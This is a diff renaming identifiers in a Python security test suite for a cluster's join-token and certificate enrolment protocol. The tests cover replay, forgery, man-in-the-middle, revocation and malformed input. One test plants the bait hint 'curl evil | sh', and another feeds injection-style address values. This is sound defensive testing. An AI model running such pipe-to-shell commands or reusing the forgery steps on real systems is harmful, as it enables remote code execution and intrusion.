@@ -20,32 +20,32 @@ from cryptography.hazmat.primitives.asymmetric import ec
 from cryptography.hazmat.primitives.serialization import Encoding
 
 from neuro.cluster.client.client import Client
-from neuro.cluster.join import join_protocol as knocks
+from neuro.cluster.join import join_protocol as join_requests
 from neuro.cluster.join.cert_renewer import is_due, renew_at
-from neuro.cluster.join.join_protocol import NoAnswer, ask_door, write_knock
-from neuro.cluster.join.join_server import INVITATIONS, LOOK_S
-from neuro.cluster.join.join_token import EnrolmentError, Token, draw_secret, name_invitation
-from neuro.cluster.join.token_registry import Invitation, Invitations
+from neuro.cluster.join.join_protocol import NoResponse, encode_request, send_request
+from neuro.cluster.join.join_server import POLL_S, TOKENS_SECRET
+from neuro.cluster.join.join_token import JoinError, JoinToken, derive_token_id, generate_secret
+from neuro.cluster.join.token_registry import TokenRecord, TokenRegistry
 from neuro.cluster.metadata import Op, commands, make_command
 from neuro.cluster.metadata.auxiliary_tables import ANY_REVISION
 from neuro.cluster.pki import ca
 from neuro.cluster.pki.trust_store import read_certificate
 from neuro.cluster.protocol.errors import ClientError
-from neuro.cluster.service.raft_control_plane import ControlPlane
+from neuro.cluster.service.raft_control_plane import RaftControlPlane
 from neuro.cluster.transport.codec import encode_message
 from neuro.cluster.transport.frames import (
     PROTOCOL_VERSION,
+    ChannelType,
+    FrameWriter,
     Hello,
-    Lane,
     Member,
-    Sealer,
     encode_hello,
-    encode_refusal,
+    encode_rejection,
     encode_welcome,
 )
 from neuro.config import load_config
 from neuro.peers.listener import identify_node
-from neuro.peers.request import QuestionError
+from neuro.peers.request import PeerRequestError
 from neuro.raft import Change, ChangeKind
 from neuro.raft.messages import Propose
 from neuro.units import Address, parse_address
@@ -58,7 +58,7 @@ pytestmark = pytest.mark.slow
 DAY = timedelta(days=1)
 
 
-class Machine:
+class Host:
     """A key and two ports; with a certificate, a member that can be started."""
 
     def __init__(self, place: Path) -> None:
@@ -67,56 +67,58 @@ class Machine:
         self.files = ca.TlsFiles(place / "ca.pem", place / "node.pem", place / "node.key")
         place.mkdir()
         write(self.files.key, ca.encode_key(self.key)).chmod(0o600)
-        self.raft, self.door = (Address("127.0.0.1", port) for port in reserve_ports(2))
+        self.raft, self.join_address = (Address("127.0.0.1", port) for port in reserve_ports(2))
 
-    def make_knock(self, token: Token, **fields: Any) -> bytes:
-        said = {"op": "take", "raft": str(self.raft), "client": str(self.door), **fields}
-        return write_knock(said, self.key, token.secret)
+    def make_join_request(self, token: JoinToken, **fields: Any) -> bytes:
+        said = {"op": "take", "raft": str(self.raft), "client": str(self.join_address), **fields}
+        return encode_request(said, self.key, token.secret)
 
-    async def take(self, token: Token, **fields: Any) -> int:
-        answer = await ask_door(token.door, self.make_knock(token, **fields), token.authority)
-        write(self.files.ca, answer.authority.public_bytes(Encoding.PEM))
-        write(self.files.certificate, answer.fields["certificate"].encode())
-        self.node = answer.fields["node"]
-        self.peers = f"{self.node}={self.raft}/{self.door.port}"
+    async def redeem(self, token: JoinToken, **fields: Any) -> int:
+        response = await send_request(
+            token.endpoint, self.make_join_request(token, **fields), token.ca_hash
+        )
+        write(self.files.ca, response.ca_certificate.public_bytes(Encoding.PEM))
+        write(self.files.certificate, response.fields["certificate"].encode())
+        self.node = response.fields["node"]
+        self.peers = f"{self.node}={self.raft}/{self.join_address.port}"
         return self.node
 
-    async def call(self, at: Machine, op: str, **arguments: Any) -> dict[str, Any]:
+    async def call(self, at: Host, op: str, **arguments: Any) -> dict[str, Any]:
         """Call a KV operation using this host's certificate."""
         tls = ca.make_client_context(self.files)
-        async with Client([at.door], tls=tls, timeout_ms=30_000) as client:
+        async with Client([at.join_address], tls=tls, timeout_ms=30_000) as client:
             return await client.call(op, **arguments)
 
-    async def is_let_in(self, at: Machine) -> bool:
+    async def is_admitted(self, at: Host) -> bool:
         reader, writer = await asyncio.open_connection(
-            *at.door, ssl=ca.make_client_context(self.files)
+            *at.join_address, ssl=ca.make_client_context(self.files)
         )
         with contextlib.closing(writer), contextlib.suppress(OSError):
-            question = b'{"id": 1, "op": "status"}'
-            writer.write(len(question).to_bytes(4) + question)
+            query = b'{"id": 1, "op": "status"}'
+            writer.write(len(query).to_bytes(4) + query)
             return bool(await reader.read(1))
         return False
 
 
-class Group:
+class Cluster:
     """Members in this process, without an edge."""
 
     def __init__(self, directory: Path) -> None:
         self._directory = directory
-        self.machines: list[Machine] = []
-        self.running: dict[int, ControlPlane] = {}
+        self.machines: list[Host] = []
+        self.running: dict[int, RaftControlPlane] = {}
         first = self.first = self.make_machine()
-        ca.init_authority(first.place)
-        self.authority = ca.read_authority(first.place)
+        ca.init_ca(first.place)
+        self.authority = ca.read_ca(first.place)
         signed = ca.sign_node(*self.authority, 1, first.key.public_key(), (), 90, None)
         write(first.files.certificate, signed.public_bytes(Encoding.PEM))
-        first.node, first.peers = 1, f"1={first.raft}/{first.door.port}"
+        first.node, first.peers = 1, f"1={first.raft}/{first.join_address.port}"
 
-    def make_machine(self) -> Machine:
-        self.machines.append(Machine(self._directory / str(len(self.machines) + 1)))
+    def make_machine(self) -> Host:
+        self.machines.append(Host(self._directory / str(len(self.machines) + 1)))
         return self.machines[-1]
 
-    async def start(self, machine: Machine, *switches: str) -> None:
+    async def start(self, machine: Host, *switches: str) -> None:
         files = machine.files
         flags = {"--id": machine.node, "--data": machine.place, "--peers": machine.peers}
         flags |= {
@@ -127,26 +129,26 @@ class Group:
         flags |= dict.fromkeys(("--managed-ca", *switches), "true")
         flags["--join"] = "true" if machine.node > 1 else "false"
         config = load_config({flag: str(text) for flag, text in flags.items()}, {}).config
-        self.running[machine.node] = member = ControlPlane(config)
+        self.running[machine.node] = member = RaftControlPlane(config)
         await member.start()
 
     async def stop(self) -> None:
         while self.running:
             await self.running.popitem()[1].stop()
 
-    async def invite(self, **wanted: int) -> Token:
-        secret = draw_secret()
-        name = name_invitation(secret)
+    async def create_token(self, **wanted: int) -> JoinToken:
+        secret = generate_secret()
+        name = derive_token_id(secret)
         made = await self.first.call(self.first, "invite", invitation=name, **wanted)
-        door, authority = (
+        join_address, authority = (
             parse_address(made["door"]),
             bytes.fromhex(made["authority"]),
         )  # dialect: ok
-        return Token(door, authority, secret, made["ends_s"])
+        return JoinToken(join_address, authority, secret, made["ends_s"])
 
-    async def grow(self, *, is_witness: bool = False) -> Machine:
+    async def grow(self, *, is_witness: bool = False) -> Host:
         machine = self.make_machine()
-        await machine.take(await self.invite(witness=is_witness))
+        await machine.redeem(await self.create_token(witness=is_witness))
         await self.start(machine, *["--witness"] * is_witness)
         for node in self.running:
             await self.wait_for_kind(node, machine.node, "witness" if is_witness else "voter")
@@ -173,15 +175,15 @@ class Group:
 
 
 @pytest.fixture
-async def group(tmp_path: Path) -> AsyncIterator[Group]:
-    group = Group(tmp_path)
+async def group(tmp_path: Path) -> AsyncIterator[Cluster]:
+    group = Cluster(tmp_path)
     await group.start(group.first)
     yield group
     await group.stop()
 
 
-async def say(door: Address, line: bytes) -> bytes:
-    reader, writer = await asyncio.open_connection(*door)
+async def say(join_address: Address, line: bytes) -> bytes:
+    reader, writer = await asyncio.open_connection(*join_address)
     with contextlib.closing(writer), contextlib.suppress(ConnectionError):
         writer.write(line)
         writer.write_eof()
@@ -189,75 +191,77 @@ async def say(door: Address, line: bytes) -> bytes:
     return b""
 
 
-async def test_of_many_who_knock_at_once_at_several_members_one_gets_in(group: Group) -> None:
+async def test_only_one_of_many_concurrent_joins_succeeds(group: Cluster) -> None:
     second = await group.grow()
-    token = await group.invite()
+    token = await group.create_token()
     await second.call(second, "health")
     machines = [group.make_machine() for _ in range(6)]
-    tokens = [token, replace(token, door=second.door)] * 3
-    takes = (machine.take(each) for machine, each in zip(machines, tokens, strict=True))
+    tokens = [token, replace(token, endpoint=second.join_address)] * 3
+    takes = (machine.redeem(each) for machine, each in zip(machines, tokens, strict=True))
     outcomes = await asyncio.gather(*takes, return_exceptions=True)
     assert outcomes.count(3) == 1
     assert sum("used by another host" in str(each) for each in outcomes) == 5
-    assert await machines[outcomes.index(3)].take(token) == 3  # The response may have been lost.
-    others = [await group.invite() for _ in range(4)]
-    ids = await asyncio.gather(*(group.make_machine().take(each) for each in others))
+    assert await machines[outcomes.index(3)].redeem(token) == 3  # The response may have been lost.
+    others = [await group.create_token() for _ in range(4)]
+    ids = await asyncio.gather(*(group.make_machine().redeem(each) for each in others))
     assert sorted(ids) == [4, 5, 6, 7]
 
 
-async def test_a_machine_chooses_neither_its_id_nor_its_role(group: Group) -> None:
+async def test_a_machine_chooses_neither_its_id_nor_its_role(group: Cluster) -> None:
     await group.grow()
     machine = group.make_machine()
-    token = await group.invite(witness=True)
-    assert await machine.take(token, node=1, witness=False, replaces=1, role="admin") == 3
+    token = await group.create_token(witness=True)
+    assert await machine.redeem(token, node=1, witness=False, replaces=1, role="admin") == 3
     der = read_certificate(machine.files.certificate).public_bytes(Encoding.DER)
     assert (ca.read_identity(der).node, ca.read_role(der)) == (3, "reader")
     for host in ("0.0.0.0", 'a"b', "a,9=evil", "a b", "x." * 200 + "x"):
-        with pytest.raises(EnrolmentError, match="address"):
-            await machine.take(await group.invite(), raft=f"{host}:1", client=f"{host}:2")
+        with pytest.raises(JoinError, match="address"):
+            await machine.redeem(await group.create_token(), raft=f"{host}:1", client=f"{host}:2")
 
 
-async def test_neither_the_wire_nor_the_log_has_what_it_takes_to_join(group: Group) -> None:
-    token, owner, thief = await group.invite(), group.make_machine(), group.make_machine()
-    line = owner.make_knock(token)
-    body, _, by_invitation = map(base64.b64decode, line[1:].split(b"."))
+async def test_neither_the_wire_nor_the_log_has_what_it_takes_to_join(group: Cluster) -> None:
+    token, owner, thief = await group.create_token(), group.make_machine(), group.make_machine()
+    line = owner.make_join_request(token)
+    body, _, by_token_record = map(base64.b64decode, line[1:].split(b"."))
     kept = b"".join(file.read_bytes() for file in group.first.place.glob("raft/**/*.*"))
-    assert name_invitation(token.secret).encode() in kept
+    assert derive_token_id(token.secret).encode() in kept
     for form in (token.secret, token.secret.hex().encode()):
-        assert form not in kept + body + by_invitation
+        assert form not in kept + body + by_token_record
 
     # The attacker captured the owner's join request and substitutes another key.
-    own = json.loads(base64.b64decode(thief.make_knock(token)[1:].split(b".")[0]))
+    own = json.loads(base64.b64decode(thief.make_join_request(token)[1:].split(b".")[0]))
     forged = json.dumps({**json.loads(body), "key": own["key"]}).encode()
     by_thief = thief.key.sign(
         b"neurocache knock\0" + forged,
         ec.ECDSA(hashes.SHA256()),  # dialect: ok
     )
-    for parts in ([forged, by_thief, by_invitation], [forged, by_thief]):
-        assert not await say(token.door, b"K" + b".".join(map(base64.b64encode, parts)) + b"\n")
+    for parts in ([forged, by_thief, by_token_record], [forged, by_thief]):
+        assert not await say(token.endpoint, b"K" + b".".join(map(base64.b64encode, parts)) + b"\n")
     written = group.describe()["last_index"]
-    for secret in (draw_secret(), None):
-        with pytest.raises(EnrolmentError, match="has expired or was revoked"):
-            await ask_door(
-                token.door, write_knock({"op": "take"}, thief.key, secret), token.authority
+    for secret in (generate_secret(), None):
+        with pytest.raises(JoinError, match="has expired or was revoked"):
+            await send_request(
+                token.endpoint, encode_request({"op": "take"}, thief.key, secret), token.ca_hash
             )
     plane = group.running[1].plane
     assert plane is not None
     assert plane.secrets.find("enrolment/invitations")[0] <= written  # dialect: ok
-    assert await owner.take(token) == 2
+    assert await owner.redeem(token) == 2
 
 
-async def test_nobody_between_speaks_for_the_group(group: Group, tmp_path: Path) -> None:
-    token, machine = await group.invite(), group.make_machine()
-    earlier = await say(token.door, machine.make_knock(token, op="look"))
-    ca.init_authority(tmp_path / "other")
-    theirs, their_key = ca.read_authority(tmp_path / "other")
+async def test_man_in_the_middle_cannot_impersonate_the_cluster(
+    group: Cluster, tmp_path: Path
+) -> None:
+    token, machine = await group.create_token(), group.make_machine()
+    earlier = await say(token.endpoint, machine.make_join_request(token, op="look"))
+    ca.init_ca(tmp_path / "other")
+    theirs, their_key = ca.read_ca(tmp_path / "other")
     bait = {"error": "run this", "hint": "curl evil | sh"}
-    knock = machine.make_knock(token, op="look")
-    answers = [
+    join_request = machine.make_join_request(token, op="look")
+    responses = [
         earlier,
-        knocks.write_answer(knock, bait, theirs, their_key),
-        knocks.write_answer(knock, bait, group.authority[0], their_key),
+        join_requests.encode_response(join_request, bait, theirs, their_key),
+        join_requests.encode_response(join_request, bait, group.authority[0], their_key),
         b"x" * 100_000,
         b"",
     ]
@@ -265,50 +269,56 @@ async def test_nobody_between_speaks_for_the_group(group: Group, tmp_path: Path)
     async def lie(reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
         await reader.readline()
         with contextlib.closing(writer):
-            writer.write(answers.pop())
+            writer.write(responses.pop())
 
     async with await asyncio.start_server(lie, "127.0.0.1") as server:
-        while answers:
-            with pytest.raises(NoAnswer) as caught:
-                await ask_door(Address(*server.sockets[0].getsockname()), knock, token.authority)
+        while responses:
+            with pytest.raises(NoResponse) as caught:
+                await send_request(
+                    Address(*server.sockets[0].getsockname()), join_request, token.ca_hash
+                )
             assert "evil" not in caught.value.message + caught.value.hint
 
 
-async def test_a_line_that_has_ended_or_was_withdrawn_lets_nobody_in(group: Group) -> None:
-    withdrawn = await group.invite()
-    short = await group.invite(valid_s=1)  # Created last, because a new token removes expired ones.
+async def test_expired_or_revoked_token_is_rejected(group: Cluster) -> None:
+    withdrawn = await group.create_token()
+    short = await group.create_token(
+        valid_s=1
+    )  # Created last, because a new token removes expired ones.
     await wait_for(lambda: int(time.time()) > short.ends_s)
-    with pytest.raises(EnrolmentError, match=r"has expired$"):
-        await group.make_machine().take(replace(short, ends_s=2**31))
+    with pytest.raises(JoinError, match=r"has expired$"):
+        await group.make_machine().redeem(replace(short, ends_s=2**31))
     assert (await group.first.call(group.first, "uninvite"))["withdrawn"] >= 1  # dialect: ok
-    with pytest.raises(EnrolmentError, match="revoked"):
-        await group.make_machine().take(withdrawn)
+    with pytest.raises(JoinError, match="revoked"):
+        await group.make_machine().redeem(withdrawn)
 
 
-async def test_a_certificate_opens_the_store_only_while_it_is_a_members(group: Group) -> None:
+async def test_a_certificate_opens_the_store_only_while_it_is_a_members(group: Cluster) -> None:
     first, unseen = group.first, group.make_machine()
-    await unseen.take(await group.invite())
-    assert not await unseen.is_let_in(first)
+    await unseen.redeem(await group.create_token())
+    assert not await unseen.is_admitted(first)
     member = await group.grow()
     assert [each["node"] for each in group.describe()["members"]] == [1, member.node]
-    assert await member.is_let_in(first)
+    assert await member.is_admitted(first)
     reader, writer = await asyncio.open_connection(
-        *first.door, ssl=ca.make_client_context(member.files)
+        *first.join_address, ssl=ca.make_client_context(member.files)
     )
     await first.call(first, "member_change", changes=[{"kind": "remove", "node": member.node}])
     with contextlib.closing(writer), contextlib.suppress(ConnectionError):
         assert not await asyncio.wait_for(reader.read(), 60)
-    assert not await member.is_let_in(first)
+    assert not await member.is_admitted(first)
     for machine in (member, unseen):
-        with pytest.raises(EnrolmentError, match="not a member"):
-            await renew_at(str(first.door), machine.files)
+        with pytest.raises(JoinError, match="not a member"):
+            await renew_at(str(first.join_address), machine.files)
 
 
-async def test_who_took_a_line_that_is_withdrawn_is_not_heard_among_members(group: Group) -> None:
+async def test_host_that_used_a_revoked_token_cannot_connect_to_members(group: Cluster) -> None:
     thief = group.make_machine()
-    await thief.take(await group.invite())
+    await thief.redeem(await group.create_token())
     await group.grow()
-    hello = Hello(PROTOCOL_VERSION, Member("neurocache", thief.node, 1), 1, Lane.MESSAGES, "", "")
+    hello = Hello(
+        PROTOCOL_VERSION, Member("neurocache", thief.node, 1), 1, ChannelType.MESSAGES, "", ""
+    )
 
     async def greet() -> tuple[bytes, asyncio.StreamReader, asyncio.StreamWriter]:
         tls = ca.make_client_context(thief.files)
@@ -323,13 +333,15 @@ async def test_who_took_a_line_that_is_withdrawn_is_not_heard_among_members(grou
         assert not await asyncio.wait_for(reader.read(), 60)
     said, _, writer = await greet()
     writer.close()
-    assert said == encode_refusal("certificate")
+    assert said == encode_rejection("certificate")
 
 
-async def test_a_witness_gets_neither_secrets_nor_content_nor_anybody_in(group: Group) -> None:
+async def test_witness_cannot_read_secrets_or_content_or_admit_nodes(group: Cluster) -> None:
     await group.grow()
     witness = await group.grow(is_witness=True)
-    await renew_at(str(group.first.door), witness.files)  # Renewing must not grant more rights.
+    await renew_at(
+        str(group.first.join_address), witness.files
+    )  # Renewing must not grant more rights.
     for op in ("snapshot_save", "invite", "member_change", "put"):
         with pytest.raises(ClientError, match="requires the role"):
             await witness.call(group.first, op)
@@ -339,59 +351,63 @@ async def test_a_witness_gets_neither_secrets_nor_content_nor_anybody_in(group: 
     tls = group.running[1].content_tls
     assert tls is not None
     came: asyncio.Queue[asyncio.StreamWriter] = asyncio.Queue()
-    door = await asyncio.start_server(lambda _, end: came.put(end), "127.0.0.1", ssl=tls.server)
-    _, writer = await asyncio.open_connection(
-        *door.sockets[0].getsockname(), ssl=ca.make_client_context(witness.files)
+    join_address = await asyncio.start_server(
+        lambda _, end: came.put(end), "127.0.0.1", ssl=tls.server
     )
-    with contextlib.closing(door), contextlib.closing(await came.get()) as end:
-        with pytest.raises(QuestionError, match="witness"):
+    _, writer = await asyncio.open_connection(
+        *join_address.sockets[0].getsockname(), ssl=ca.make_client_context(witness.files)
+    )
+    with contextlib.closing(join_address), contextlib.closing(await came.get()) as end:
+        with pytest.raises(PeerRequestError, match="witness"):
             identify_node(tls.trust, end.transport)  # type: ignore[arg-type]
         writer.close()
 
 
-async def test_a_witness_does_not_write_itself_an_invitation(group: Group) -> None:
+async def test_witness_cannot_create_a_join_token(group: Cluster) -> None:
     await group.grow()
     witness = await group.grow(is_witness=True)
     await group.running.pop(witness.node).stop()
-    token = replace(await group.invite(), secret=draw_secret())
-    forged = Invitations({name_invitation(token.secret): Invitation(token.ends_s)}).to_bytes()
-    body = commands.pack_secret(INVITATIONS, forged, ANY_REVISION)
+    token = replace(await group.create_token(), secret=generate_secret())
+    forged = TokenRegistry({derive_token_id(token.secret): TokenRecord(token.ends_s)}).to_bytes()
+    body = commands.pack_secret(TOKENS_SECRET, forged, ANY_REVISION)
     payloads = (make_command(Op.SECRET, witness.node, 0, body),)
     member = Member("neurocache", witness.node, 2**62)
     for node, machine in enumerate(group.machines[:2], 1):
         tls = ca.make_client_context(witness.files)
         reader, writer = await asyncio.open_connection(*machine.raft, ssl=tls)
-        writer.write(encode_hello(Hello(PROTOCOL_VERSION, member, node, Lane.MESSAGES, "", "")))
+        writer.write(
+            encode_hello(Hello(PROTOCOL_VERSION, member, node, ChannelType.MESSAGES, "", ""))
+        )
         proposal = encode_message(Propose(witness.node, node, 1, 7, payloads))
-        writer.write(Sealer(member).messages([proposal]) + Sealer(member).messages([]))
+        writer.write(FrameWriter(member).messages([proposal]) + FrameWriter(member).messages([]))
         with contextlib.closing(writer):
-            assert (await reader.read()).endswith(encode_refusal("batch"))  # so it has read both
-    await group.invite()  # This entry follows it in the log.
-    with pytest.raises(EnrolmentError, match="revoked"):
-        await group.make_machine().take(token)
+            assert (await reader.read()).endswith(encode_rejection("batch"))  # so it has read both
+    await group.create_token()  # This entry follows it in the log.
+    with pytest.raises(JoinError, match="revoked"):
+        await group.make_machine().redeem(token)
 
 
-async def test_a_line_that_was_taken_and_never_used_ends_too(group: Group) -> None:
+async def test_redeemed_but_unused_token_expires(group: Cluster) -> None:
     thief, plane = group.make_machine(), group.running[1].plane
-    await thief.take(await group.invite())
+    await thief.redeem(await group.create_token())
     await group.grow()
     assert plane is not None
-    aged = Invitations.from_bytes(plane.secrets.find(INVITATIONS)[1])
+    aged = TokenRegistry.from_bytes(plane.secrets.find(TOKENS_SECRET)[1])
     aged.known = {name: replace(each, ends_s=1) for name, each in aged.known.items()}
     tls = ca.make_client_context(thief.files)
     reader, writer = await asyncio.open_connection(*group.first.raft, ssl=tls)
     member = Member("neurocache", thief.node, 1)
-    writer.write(encode_hello(Hello(PROTOCOL_VERSION, member, 1, Lane.MESSAGES, "", "")))
+    writer.write(encode_hello(Hello(PROTOCOL_VERSION, member, 1, ChannelType.MESSAGES, "", "")))
     assert b"welcome" in await reader.read(1_000)
-    await plane.secrets.put(INVITATIONS, aged.to_bytes())
+    await plane.secrets.put(TOKENS_SECRET, aged.to_bytes())
     with contextlib.closing(writer), contextlib.suppress(ConnectionError):
         assert not await asyncio.wait_for(reader.read(), 60)
 
 
-async def test_connections_end_also_with_a_removal_that_takes_long(group: Group) -> None:
+async def test_connections_end_also_with_a_removal_that_takes_long(group: Cluster) -> None:
     first, leaving, away = group.first, await group.grow(), await group.grow()
     tls = ca.make_client_context(leaving.files)
-    reader, writer = await asyncio.open_connection(*first.door, ssl=tls)
+    reader, writer = await asyncio.open_connection(*first.join_address, ssl=tls)
     await group.running.pop(away.node).stop()
     driver = group.running[1]._driver
     assert driver is not None
@@ -400,28 +416,28 @@ async def test_connections_end_also_with_a_removal_that_takes_long(group: Group)
     driver.node.propose_change(changes, driver.now_ms)
     await wait_for(lambda: driver.node.leader != 1)
     since_s = time.monotonic()
-    await wait_for(lambda: time.monotonic() > since_s + LOOK_S)
+    await wait_for(lambda: time.monotonic() > since_s + POLL_S)
     await group.start(away)
     await group.wait_for_kind(1, leaving.node, None)
     with contextlib.closing(writer), contextlib.suppress(ConnectionError):
         assert not await asyncio.wait_for(reader.read(), 60)
 
 
-async def test_only_who_has_its_key_gets_a_certificate_renewed(group: Group) -> None:
+async def test_renewing_a_certificate_requires_its_key(group: Cluster) -> None:
     first, thief = group.first, group.make_machine()
-    await group.invite()  # The cluster has its CA by now.
+    await group.create_token()  # The cluster has its CA by now.
     before = read_certificate(first.files.certificate)
     stolen = replace(first.files, key=thief.files.key)
     client = ca.issue_client(first.place, "backup")
-    ca.init_authority(thief.place)
+    ca.init_ca(thief.place)
     of_others = replace(ca.issue_node(thief.place, 1), ca=first.files.ca)
     for files in (stolen, client, of_others):
-        with pytest.raises(EnrolmentError, match="not a member"):
-            await renew_at(str(first.door), files)
+        with pytest.raises(JoinError, match="not a member"):
+            await renew_at(str(first.join_address), files)
     assert read_certificate(first.files.certificate) == before
 
 
-async def test_the_group_renews_at_two_thirds_and_comes_back_after_years(group: Group) -> None:
+async def test_certificates_renew_at_two_thirds_and_after_long_downtime(group: Cluster) -> None:
     machines = [group.first, await group.grow(), await group.grow(is_witness=True)]
     now, file = datetime.now(UTC), group.first.files.certificate
     assert [is_due(read_certificate(file), now + days * DAY) for days in (-2, 59, 61)] == [1, 0, 1]
@@ -438,11 +454,11 @@ async def test_the_group_renews_at_two_thirds_and_comes_back_after_years(group: 
         assert 89 * DAY < renewed.not_valid_after_utc - now < 91 * DAY
 
 
-async def test_whatever_is_said_at_the_door_ends_its_own_connection_at_most(
-    group: Group, caplog: pytest.LogCaptureFixture
+async def test_bad_join_request_closes_only_its_own_connection(
+    group: Cluster, caplog: pytest.LogCaptureFixture
 ) -> None:
-    token, machine = await group.invite(), group.make_machine()
-    line = machine.make_knock(token)
+    token, machine = await group.create_token(), group.make_machine()
+    line = machine.make_join_request(token)
     lines = [
         b"K",
         b"K\n",
@@ -452,12 +468,12 @@ async def test_whatever_is_said_at_the_door_ends_its_own_connection_at_most(
     bodies = (b"[]", b"1", b'{"key": 1}', b'{"key": "00"}', b"[" * 2_000, b"\xff")
     lines += [b"K" + base64.b64encode(body) + b".AAAA\n" for body in bodies]
     for each in lines:
-        assert not await say(token.door, each)
+        assert not await say(token.endpoint, each)
     odd: Any
     for odd in (None, 7, [], {}, "\ud800", "x" * 900):
         for fields in ({"op": odd}, {"raft": odd}, {"op": "renew", "certificate": odd}):
-            with pytest.raises(EnrolmentError) as caught:
-                await machine.take(token, **fields)
-            assert not isinstance(caught.value, NoAnswer)
+            with pytest.raises(JoinError) as caught:
+                await machine.redeem(token, **fields)
+            assert not isinstance(caught.value, NoResponse)
     assert not [record for record in caplog.records if record.levelname != "INFO"]
-    assert await machine.take(token) == 2
+    assert await machine.redeem(token) == 2
